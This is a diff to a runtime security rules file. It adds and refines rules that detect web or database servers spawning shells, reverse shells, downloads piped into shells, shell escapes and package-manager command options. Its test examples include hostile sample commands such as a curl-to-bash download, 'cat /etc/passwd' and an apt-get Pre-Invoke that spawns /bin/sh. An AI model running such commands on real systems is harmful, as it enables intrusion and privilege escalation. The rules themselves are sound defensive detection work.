@@ -1,28 +1,56 @@
 # Unexpected program starts, and code that is not stored in files.
 
+- macro: allowed_web_server_command
+  condition: (never_true)
+
+- rule: Command run by a web server
+  desc: >
+    A web server, or a script or CGI program that it has started, ran a command that shows who and where it is, or a
+    relay tool. That is what attackers try first after a command injection.
+    False positives: status pages that are scripts. Add them to allowed_web_server_command.
+    What to do: find the request in the access log, check which commands have followed, and search for new files in the
+    web root.
+  condition: >
+    program_started and is_below_web_server
+    and (proc.name in (id, whoami, groups, w, last, ifconfig, netstat, relay_tools, network_reconnaissance_tools) or proc.cmdline = 'cat /etc/passwd')
+    and not (proc.name = id and proc.args startswith -) and not (proc.name in (nc, ncat, netcat) and proc.args regex '(.* )?-[a-y]*z.*')
+    and not allowed_web_server_command
+  output: Command run by a web server | parent_command=%proc.pcmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
+  priority: CRITICAL
+  tags: [host, container, process, mitre_initial_access, mitre_execution, T1190, T1505.003]
+  twins: [Web Server Spawned Suspicious Child Process]
+  examples:
+    fires:
+      - {evt.type: execve, proc.name: id, proc.pname: lookup, proc.aname: apache2}
+    quiet:
+      - {evt.type: execve, proc.name: getent, proc.aname: apache2}
+      - {evt.type: execve, proc.name: id, proc.aname: sshd}
+
 - macro: allowed_web_server_shell
   condition: (never_true)
 
 - rule: Shell started by a web server
   desc: >
-    A web server, an application server or a CGI program started a shell. This is a typical sign of a web shell or a command injection.
+    A web server, or a script or CGI program that it has started, ran a shell or a transfer tool. This is a typical sign
+    of a web shell or a command injection.
     False positives: CGI scripts, log pipes and PHP applications that call system(). Add their command lines to
     allowed_web_server_shell.
     What to do: check the command line, find the request in the access log and search for new files in the web root.
   condition: >
-    program_started and (is_shell or proc.name = busybox)
-    and (run_by_web_server or run_by_cgi_program)
+    program_started and (is_shell or proc.name = busybox or proc.name in (download_tools))
+    and (run_by_web_server or (is_below_web_server and not proc.script pmatch (system_program_directories, /etc)))
     and not allowed_web_server_shell
   output: Shell started by a web server | parent_command=%proc.pcmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
-  priority: CRITICAL
+  priority: WARNING
   tags: [host, container, process, mitre_initial_access, mitre_execution, mitre_persistence, T1190, T1505.003, T1059.004]
+  twins: [Run shell untrusted, Web Server Spawned Shell]
   examples:
     fires:
       - {evt.type: execve, proc.name: sh, proc.pname: nginx, proc.cmdline: sh -c id}
       - {evt.type: execve, proc.name: dash, proc.pname: php-fpm8.2, proc.cmdline: dash -c uname -a}
-      - {evt.type: execve, proc.name: sh, proc.pname: search, proc.pcmdline: search /usr/lib/cgi-bin/search, 'proc.aname[2]': apache2}
+      - {evt.type: execve, proc.name: sh, proc.pname: search, proc.aname: apache2}
     quiet:
-      - {evt.type: execve, proc.name: sh, proc.pname: search, proc.pcmdline: search /usr/lib/cgi-bin/search, 'proc.aname[2]': bash}
+      - {evt.type: execve, proc.name: sh, proc.pname: search, proc.aname: bash}
       - {evt.type: execve, proc.name: nginx, proc.pname: nginx}
       - {evt.type: execve, proc.name: sh, proc.pname: sshd}
       - {evt.type: execve, evt.failed: true, proc.name: sh, proc.pname: nginx}
@@ -37,23 +65,26 @@
     (proc.pname in (postgres, postmaster) and not proc.stdin.type = pipe
      and ((proc.script pmatch (/usr/local/bin) and proc.args regex '.*([0-9A-F]{24}|[0-9A-F]{8}[.]history).*')
           or (basename(proc.script) startswith barman- and proc.script pmatch (system_program_directories))
-          or proc.cmdline regex '(sh -c (-- )?)?((((/usr(/local)?)?/bin/)?(test|cp|mv|rsync|scp|gzip|gunzip|zstd|lz4|pgbackrest|wal-g|pg_archivecleanup|barman-[a-z-]+)|/usr/local/bin/[-_a-z]+[.]sh)( (-[acdfpqvz]+|--stanza=[-_a-z0-9]+|[!<>]|"?[A-Za-z0-9_./][-A-Za-z0-9_./:@]*"?))* "?([A-Za-z0-9_./][-A-Za-z0-9_./:@]*)?([0-9A-F]{24}|[0-9A-F]{8}[.]history)[.A-Za-z0-9]*"?( (-[acdfpqvz]+|--stanza=[-_a-z0-9]+|[!<>]|"?[A-Za-z0-9_./][-A-Za-z0-9_./:@]*"?))*( && |$))+'))
+          or proc.cmdline regex '(sh -c (-- )?)?((/usr)?/bin/)?(true|false|:|exit 0)'
+          or proc.cmdline regex '(sh -c (-- )?)?((((/usr(/local)?)?/bin/)?(test|cp|mv|rsync|scp|gzip|gunzip|zstd|lz4|pgbackrest|wal-g|pg_archivecleanup|barman-[a-z-]+)|/usr/local/bin/[-_a-z]+[.]sh)( (-[acdfpqvz]+|--stanza=[-_a-z0-9]+|--config=/etc/[-a-z0-9_/]+[.]conf|[!<>]|"?[A-Za-z0-9_./][-A-Za-z0-9_./:@]*"?))* "?([A-Za-z0-9_./][-A-Za-z0-9_./:@]*)?([0-9A-F]{24}|[0-9A-F]{8}[.]history)[.A-Za-z0-9]*"?( (-[acdfpqvz]+|--stanza=[-_a-z0-9]+|--config=/etc/[-a-z0-9_/]+[.]conf|[!<>]|"?[A-Za-z0-9_./][-A-Za-z0-9_./:@]*"?))*( && |$))+'))
 
 - rule: Program started by a database server
   desc: >
-    A database server started a shell, an interpreter or a file transfer tool. Attackers use COPY TO PROGRAM,
+    A database server started a shell, an interpreter or another tool. Attackers use COPY TO PROGRAM,
     user-defined functions or modules to execute commands after an SQL injection.
     False positives: unusual archive and backup commands of PostgreSQL. Add their command lines to allowed_database_child.
     What to do: check the command line, find the statement in the query log and check which account was used.
   condition: >
     program_started and run_by_database_server
-    and (is_shell or is_interpreter or proc.name in (file_transfer_tools) or proc.name in (relay_tools) or proc.name in (whoami, id, uname, cat))
+    and (is_shell or is_interpreter or proc.name in (file_transfer_tools) or proc.name in (relay_tools)
+         or proc.name in (discovery_commands, offline_programs) or proc.exepath pmatch (scratch_directories))
     and not is_wal_command
     and not (proc.cmdline in ('sh -c locale -a', 'sh -c -- locale -a') and run_from_system_directory)
     and not allowed_database_child
   output: Program started by a database server | parent_command=%proc.pcmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
   priority: ERROR
   tags: [host, container, process, mitre_execution, mitre_initial_access, T1190, T1059]
+  twins: [DB program spawned process, Run shell untrusted]
   examples:
     fires:
       - {evt.type: execve, proc.name: sh, proc.pname: postgres, proc.cmdline: sh -c id}
@@ -71,57 +102,59 @@
 - macro: allowed_socket_on_standard_stream
   condition: (never_true)
 
-- rule: Standard stream redirected to a network connection
+# inetd and its like pass each connection to a new process, as its input and output.
+- macro: is_started_by_socket
+  condition: >
+    ((proc.name in (inetd, xinetd, tcpserver) and is_genuine) or proc.aexepath in (/usr/sbin/inetd, /usr/sbin/xinetd, /usr/bin/tcpserver)
+     or (origin.kind = service and origin.name contains @ and proc.script pmatch (system_program_directories)))
+
+- rule: Standard streams redirected to a network connection
   desc: >
-    The input, output or error stream of a shell, an interpreter or a relay tool was replaced with a socket that is
-    connected to another host. This is how reverse shells work.
+    Both the input and the output of a shell, an interpreter or a relay tool were replaced with a connection. This is
+    how reverse shells work. A script that only checks a port redirects one of them.
     False positives: services started by inetd, and remote copy tools. Add them to allowed_socket_on_standard_stream.
     What to do: assume that an attacker is connected. Note the remote address, terminate the process tree and isolate
     the node.
   condition: >
-    evt.type in (dup, dup2, dup3, fcntl) and (evt.type != fcntl or evt.arg.cmd contains F_DUPFD) and evt.rawres in (0, 1, 2) and fd.typechar in ('4', '6')
-    and not fd.sip in ("127.0.0.1", "::1", "0.0.0.0")
+    evt.type in (dup, dup2, dup3, fcntl) and (evt.type != fcntl or evt.arg.cmd contains F_DUPFD) and evt.rawres in (0, 1) and fd.typechar in ('4', '6')
+    and proc.stdin.type in (ipv4, ipv6) and proc.stdout.type in (ipv4, ipv6)
     and (is_shell or is_interpreter or proc.name in (relay_tools) or proc.exepath pmatch (scratch_directories) or in_container)
-    and not proc.name in (inetd, xinetd, sshd, in.telnetd, rsync, git-daemon, tcpserver)
-    and not proc.pname in (inetd, xinetd)
+    and not (proc.name in (sshd, sshd-session, in.telnetd, rsync, git-daemon) and is_genuine)
+    and not is_started_by_socket
     and not allowed_socket_on_standard_stream
-  output: Standard stream redirected to a network connection | stream=%evt.rawres connection=%fd.name user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
+  output: Standard streams redirected to a network connection | stream=%evt.rawres connection=%fd.name user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
   priority: CRITICAL
   tags: [host, container, network, process, mitre_execution, mitre_command_and_control, T1059.004, T1095]
+  twins: [Redirect STDOUT/STDIN to Network Connection in Container]
   examples:
     fires:
-      - {evt.type: dup2, evt.rawres: 1, fd.typechar: '4', fd.sip: 203.0.113.9, fd.name: '10.0.0.5:40112->203.0.113.9:4444', proc.name: bash, proc.exepath: /usr/bin/bash}
-      - {evt.type: dup2, evt.rawres: 0, fd.typechar: '4', fd.sip: 203.0.113.9, proc.name: python3, proc.exepath: /usr/bin/python3.11}
-      - {evt.type: fcntl, evt.arg.cmd: F_DUPFD, evt.rawres: 0, fd.typechar: '4', fd.sip: 203.0.113.9, proc.name: x, proc.exepath: /tmp/x}
+      - {evt.type: dup2, evt.rawres: 1, fd.typechar: '4', proc.stdin.type: ipv4, proc.stdout.type: ipv4, proc.name: bash}
     quiet:
-      - {evt.type: dup2, evt.rawres: 1, fd.typechar: f, proc.name: bash}
-      - {evt.type: dup2, evt.rawres: 7, fd.typechar: '4', fd.sip: 203.0.113.9, proc.name: bash}
-      - {evt.type: dup2, evt.rawres: 0, fd.typechar: '4', fd.sip: 203.0.113.9, proc.name: in.ftpd, proc.exepath: /usr/sbin/in.ftpd, container.id: host}
-      - {evt.type: dup2, evt.rawres: 0, fd.typechar: '4', fd.sip: 127.0.0.1, proc.name: python3}
+      - {evt.type: dup2, evt.rawres: 1, fd.typechar: '4', proc.stdin.type: file, proc.stdout.type: ipv4, proc.name: bash}
+      - {evt.type: dup2, evt.rawres: 7, fd.typechar: '4', proc.stdin.type: ipv4, proc.stdout.type: ipv4, proc.name: bash}
 
 - rule: Shell started on a network connection
   desc: >
-    A shell or an interpreter was started with a connection to another host as its input or output. This finds a reverse
-    shell or a bind shell however it got its socket.
-    False positives: scripts that inetd or a socket unit starts. Add them to allowed_socket_on_standard_stream.
+    A shell or an interpreter was started that reads its commands from a connection, or writes their results to one.
+    This finds a reverse shell or a bind shell however it got its socket.
+    False positives: shells that a server offers on purpose. Add them to allowed_socket_on_standard_stream.
     What to do: assume that an attacker is connected. Note the remote address, terminate the process tree and isolate
     the node.
   condition: >
-    program_started and (is_shell or is_interpreter or basename(proc.exepath) in (shells) or proc.exepath pmatch (scratch_directories))
-    and ((proc.stdin.type in (ipv4, ipv6) and not proc.stdin.name contains '->127.' and not proc.stdin.name contains '->::1:')
-         or (proc.stdout.type in (ipv4, ipv6) and not proc.stdout.name contains '->127.' and not proc.stdout.name contains '->::1:'))
-    and not proc.aname in (inetd, xinetd, tcpserver)
+    program_started and (proc.stdin.type in (ipv4, ipv6) or proc.stdout.type in (ipv4, ipv6))
+    and (runs_its_input or proc.exepath pmatch (scratch_directories)
+         or (((is_shell and proc.stdin.type in (ipv4, ipv6)) or proc.name in (discovery_commands)) and not is_started_by_socket))
     and not allowed_socket_on_standard_stream
-  output: Shell started on a network connection | input=%proc.stdin.name output=%proc.stdout.name user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
+  output: Shell started on a network connection | input=%proc.stdin.name output=%proc.stdout.name user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
   priority: CRITICAL
   tags: [host, container, network, process, mitre_execution, mitre_command_and_control, T1059.004, T1095]
   examples:
     fires:
-      - {evt.type: execve, proc.name: sh, proc.stdin.type: ipv4, proc.stdin.name: '10.0.0.5:40112->203.0.113.9:4444'}
-      - {evt.type: execve, proc.name: busybox, 'proc.args[0]': sh, proc.stdout.type: ipv6, proc.stdout.name: '2001:db8::5:40112->2001:db8::9:4444'}
+      - {evt.type: execve, proc.name: sh, proc.args: -i, proc.stdin.type: ipv4}
+      - {evt.type: execve, proc.name: busybox, 'proc.args[0]': sh, proc.args: sh, proc.stdout.type: ipv6}
     quiet:
-      - {evt.type: execve, proc.name: sh, proc.stdin.type: ipv4, proc.stdin.name: '127.0.0.1:40112->127.0.0.1:4444'}
-      - {evt.type: execve, proc.name: sh, proc.stdin.type: pipe}
+      - {evt.type: execve, proc.name: sh, proc.args: -c date, proc.stdout.type: ipv4}
+      - {evt.type: execve, proc.name: sh, proc.args: '', proc.stdin.type: pipe}
 
 - macro: allowed_piped_shell
   condition: (never_true)
@@ -171,6 +204,7 @@
   output: Relay tool started with a program to execute | user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
   priority: CRITICAL
   tags: [host, container, network, process, mitre_execution, mitre_command_and_control, T1059, T1095]
+  twins: [Netcat Remote Code Execution in Container, Netcat/Socat Remote Code Execution on Host]
   examples:
     fires:
       - {evt.type: execve, proc.name: ncat, proc.args: -l 127.0.0.1 18773 -e /bin/true}
@@ -199,6 +233,7 @@
   output: Program run from anonymous memory | user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
   priority: CRITICAL
   tags: [host, container, process, mitre_defense_evasion, T1620]
+  twins: [Fileless execution via memfd_create]
   examples:
     fires:
       - {evt.type: execve, proc.name: kworker, proc.exepath: '/memfd:kworker', proc.is_exe_from_memfd: true}
@@ -251,6 +286,7 @@
   output: Program run from shared memory | script=%proc.script user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
   priority: WARNING
   tags: [host, container, process, mitre_execution, mitre_defense_evasion, T1059.004, T1036.005]
+  twins: [Execution from /dev/shm]
   examples:
     fires:
       - {evt.type: execve, proc.name: x, proc.exepath: /dev/shm/x, proc.args: ''}
@@ -311,6 +347,7 @@
   output: Cryptocurrency miner started | user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
   priority: CRITICAL
   tags: [host, container, process, mitre_impact, T1496]
+  twins: [Detect crypto miners using the Stratum protocol, Known Cryptominer Process Executed]
   examples:
     fires:
       - {evt.type: execve, proc.name: java, proc.cmdline: 'java -o stratum+tcp://pool.example:3333 -u wallet -p x'}
@@ -322,24 +359,71 @@
 - macro: allowed_download_and_run
   condition: (never_true)
 
-- rule: Download piped into a shell
+# The correlation "Download piped into a shell" follows one pipe. A longer pipeline is visible only in a command line.
+- rule: Download piped through a filter into a shell
   desc: >
-    A shell command downloads a file and passes it directly to a shell or an interpreter, without storing or verifying
-    it. Malware is often installed in this way, but also some software.
-    False positives: developers who follow installation instructions. Add the hosts to allowed_download_and_run.
+    A shell command downloads a file and passes it through other programs to a shell or an interpreter. Malware is often
+    installed in this way.
+    False positives: people who follow installation instructions. Add them to allowed_download_and_run.
     What to do: download the file in an isolated environment and check its content.
   condition: >
-    program_started and is_shell
-    and (proc.args contains curl or proc.args contains wget)
-    and (proc.args glob '*|*sh' or proc.args glob '*|*sh *' or proc.args glob '*|*sh;*' or proc.args glob '*|*python*' or proc.args glob '*|*perl*')
+    program_started and is_shell and proc.args contains anyof (curl, wget)
+    and proc.args regex '.*(curl|wget) [^|;]*([|][^|;]+)+[|] *(sudo )?([^ |;]*/)?((ba|da|z)?sh|python[0-9.]*|perl)( -s?)? *([;&].*)?'
     and not run_by_administration
     and not allowed_download_and_run
-  output: Download piped into a shell | user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
+  output: Download piped through a filter into a shell | user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
   priority: WARNING
   tags: [host, container, process, mitre_execution, mitre_command_and_control, T1105, T1059.004]
   examples:
     fires:
-      - {evt.type: execve, proc.name: bash, proc.args: '-c curl -s http://203.0.113.9/i | bash'}
+      - {evt.type: execve, proc.name: bash, proc.args: '-c curl -s http://203.0.113.9/i | tee i | bash'}
     quiet:
-      - {evt.type: execve, proc.name: bash, proc.args: '-c curl -s http://192.0.2.7/list | sort'}
-      - {evt.type: execve, proc.name: bash, proc.args: -c ls | head}
+      - {evt.type: execve, proc.name: bash, proc.args: '-c curl -s http://192.0.2.7/list | sort | ssh backup'}
+
+- macro: allowed_shell_escape
+  condition: (never_true)
+
+- rule: Shell started from within another tool
+  desc: >
+    A tool such as awk, find or tar started an interactive shell, or an editor or pager did so below sudo. Attackers
+    leave a restricted shell in this way, or turn a narrow permission of sudo into a shell of root.
+    False positives: administrators who open a shell from their editor. Add them to allowed_shell_escape.
+    What to do: check which commands the user may run with sudo, and what the shell has started.
+  condition: >
+    program_started and is_shell and proc.args regex '(-c (-- )?(exec )?(/usr)?(/bin/)?(ba|da|z|k)?sh( .*)?)|(-[ip]+( |$))*'
+    and (proc.pname in (awk, gawk, mawk, find, tar, zip, sed, xargs, nmap, ftp, sqlite3, mysql, psql, gdb)
+         or (proc.pname in (vi, vim, view, ed, emacs, nano, less, more, pager, man, git) and proc.aname = sudo))
+    and not run_by_administration
+    and not allowed_shell_escape
+  output: Shell started from within another tool | parent_command=%proc.pcmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
+  priority: NOTICE
+  tags: [host, container, process, mitre_execution, mitre_privilege_escalation, T1059.004, T1548.003]
+  examples:
+    fires:
+      - {evt.type: execve, proc.name: sh, proc.args: -c /bin/sh, proc.pname: awk}
+    quiet:
+      - {evt.type: execve, proc.name: sh, proc.args: -c date, proc.pname: awk}
+
+- macro: allowed_package_manager_command
+  condition: (never_true)
+
+- rule: Package manager told to run a command
+  desc: >
+    A package manager was started with an option that makes it run a command. Other rules trust the children of package
+    managers, so attackers use such options to act unnoticed, or to get a shell through sudo.
+    False positives: tools that wrap a package manager. Add them to allowed_package_manager_command.
+    What to do: treat the command in the option as if the user had typed it.
+  condition: >
+    program_started
+    and ((proc.name in (apt, apt-get, aptitude) and proc.args icontains anyof (-invoke, pre-install-pkgs, 'dir::bin', proxy-auto-detect))
+         or (proc.name = dpkg and proc.args contains anyof (--pre-invoke, --post-invoke, --status-logger))
+         or (proc.name = rpm and proc.args contains anyof ('%(', 'lua:', --pipe)))
+    and not allowed_package_manager_command
+  output: Package manager told to run a command | user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
+  priority: WARNING
+  tags: [host, container, process, mitre_execution, mitre_defense_evasion, T1218, T1546.016]
+  examples:
+    fires:
+      - {evt.type: execve, proc.name: apt-get, proc.args: 'update -o APT::Update::Pre-Invoke::=/bin/sh'}
+    quiet:
+      - {evt.type: execve, proc.name: apt-get, proc.args: install curl}
